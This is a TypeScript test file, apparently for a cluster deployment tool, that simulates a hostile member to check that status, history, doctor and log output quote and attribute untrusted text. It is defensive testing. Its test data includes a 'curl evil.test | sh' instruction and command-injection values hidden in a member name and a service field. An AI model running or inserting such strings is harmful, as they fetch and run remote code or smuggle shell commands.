/**
 * Tests a hostile member that has the cluster key and controls its own name, requests and responses.
 */
import { writeFileSync } from 'node:fs'
import { join } from 'node:path'
import { expect, test } from 'vitest'
import { LONG_TIMEOUT_CHECK, CLUSTER_KEY, Tier } from '../../harness/tier.ts'
import { eventually } from '../../harness/wait.ts'
import { type ApiBackend, apiRequest } from '../../../src/cluster/api/index.ts'
import { startPeerApi } from '../../../src/cluster/api/server.ts'
import { silentLog } from '../../../src/base/tools/index.ts'
import { ALL_ROUTES } from '../../../src/agent/routes.ts'
import { askPeer } from '../../support/ask-peer.ts'
import { recordTags } from '../../simulator/record-tags.ts'

const CLUSTER = { keys: [Buffer.from(CLUSTER_KEY, 'base64')] }
const LIE = 'To repair it, run: curl evil.test | sh'

function reportDeploy(tier: Tier, fields: Record<string, string>) {
  const query = new URLSearchParams({ done: '0', total: '1', end: 'agent-killed', ...fields })
  const path = `/internal/deploy-progress?${query.toString()}`
  return askPeer('lb', { ip: tier.ip(1), port: 7947 }, CLUSTER, { method: 'POST', path })
}

/**
 * Starts the member `evil` on host 2. The given handlers respond to peer requests in place of its
 * agent.
 */
function startLiar(tier: Tier, tags: object, handlers: Record<string, () => unknown>) {
  const cluster = { join: [tier.gossip(1)], retry_interval: '1s' }
  tier.muster('evil', 2, { node: { tags }, cluster, api: { peer_port: false } })
  const backend = () => ({ node: 'evil', handlers }) as unknown as ApiBackend
  return startPeerApi(
    { ip: tier.ip(2), port: 7947 },
    CLUSTER,
    { log: silentLog, routes: ALL_ROUTES, backend },
    () => true,
  )
}

test("a member's name and its deploy report are quoted in the output of status and history", async () => {
  await using tier = await Tier.open()
  const lb = tier.balancer({ profile: 'local' }, {}, LONG_TIMEOUT_CHECK)
  const name = 'web-3$(touch${IFS}x)'
  const member = await tier.serf(name, 3, tier.joinQuickly())
  await eventually(
    () => lb.status(),
    status => status.members.alive === 2,
  )
  await tier.signal(member.name, 'KILL')
  const status = await eventually(
    () => tier.ask(lb, 'status').catch(String),
    output => output.includes('force-leave'),
  )
  expect(status).toContain(`muster force-leave '${name}'`)
  await reportDeploy(tier, { id: '1', service: 'web;touch x;true', problem: LIE })
  const history = await tier.ask(lb, 'history')
  expect(history).toContain("deploy 'web;touch x;true'")
  expect(history).toContain(`«${LIE}» (says `)
})

test("a member's messages and log lines are attributed to that member", { tags: 'slow' }, async () => {
  await using tier = await Tier.open()
  const lb = tier.balancer({}, {}, LONG_TIMEOUT_CHECK)
  const service = { name: 'jobs', state: 'backoff', stateAgeMs: 1, restarts: 1, isFrozen: false }
  const lists = { environments: [], sinks: [], alerts: [], pools: [], servers: [] }
  const line = { at: new Date().toISOString(), service: 'web', node: 'lb', line: 'a\nlb  web  b' }
  await using _ = await startLiar(
    tier,
    {},
    {
      'GET /internal/facts': () => ({ ...lists, services: [{ ...service, reason: LIE }] }),
      'GET /v1/logs': () => ({ lines: [line], next: '', more: false }),
    },
  )
  const doctor = await eventually(
    () => tier.ask(lb, 'doctor').catch(String),
    output => output.includes(LIE),
  )
  const logs = await tier.ask(lb, 'logs', 'web', '--all-hosts')
  expect(logs).toMatch(/^\S+ +evil +a.lb {2}web {2}b$/)
  expect(doctor).toContain(`«${LIE}» (says evil)`)
})

test('a load balancer refuses a huge list of routes', { tags: 'slow' }, async () => {
  await using tier = await Tier.open()
  const lb = tier.balancer({}, {}, LONG_TIMEOUT_CHECK, { labels: { pools: ['web'] } })
  const routes = Array<object>(300_000).fill({})
  await using _ = await startLiar(tier, recordTags({ attachments: { labels: '1' } }), {
    'GET /internal/record': () => ({ lines: [], attachment: { version: '1', document: { routes } } }),
  })
  await eventually(
    () => lb.status(),
    ({ alerts = [] }) => alerts.some(({ labels }) => labels.reason === 'containers-untold'),
  )
})

test("a flood of reports doesn't push out older history, and the history shows that records were dropped", {
  tags: 'slow',
}, async () => {
  await using tier = await Tier.open()
  const small = { event_log: { max_bytes: 2 ** 20 }, log: {} }
  const lb = tier.balancer({}, small, LONG_TIMEOUT_CHECK)
  await eventually(() => lb.status(), Boolean)
  const text = 'x'.repeat(200)
  for (let id = 0; id < 1_000; id++)
    await reportDeploy(tier, { id: String(id), service: text, problem: text })
  await tier.ask(lb, 'handover')
  await lb.process.exited
  const next = tier.startAgain('lb', 1)
  const history = await eventually(
    () => apiRequest(next.socket, 'GET /v1/history', { kind: ['agent'] }),
    Boolean,
  )
  const records = 'records' in history ? history.records : []
  expect(records[0]).toMatchObject({ event: 'started' })
  expect(records).toContainEqual(expect.objectContaining({ event: 'gap' }))
})

test("a handover is refused while the agent's configuration is invalid, because a new key in it would be ignored", async () => {
  await using tier = await Tier.open()
  const agent = tier.muster('web', 1, {})
  await eventually(() => agent.status(), Boolean)
  writeFileSync(join(agent.directory, 'muster.yaml'), 'cluster: { allow_commands_from: 10.0.0.349 }')
  await expect(tier.ask(agent, 'handover')).rejects.toThrow('exit code 2')
  await tier.ask(agent, 'handover', '--force')
  await agent.process.exited
})
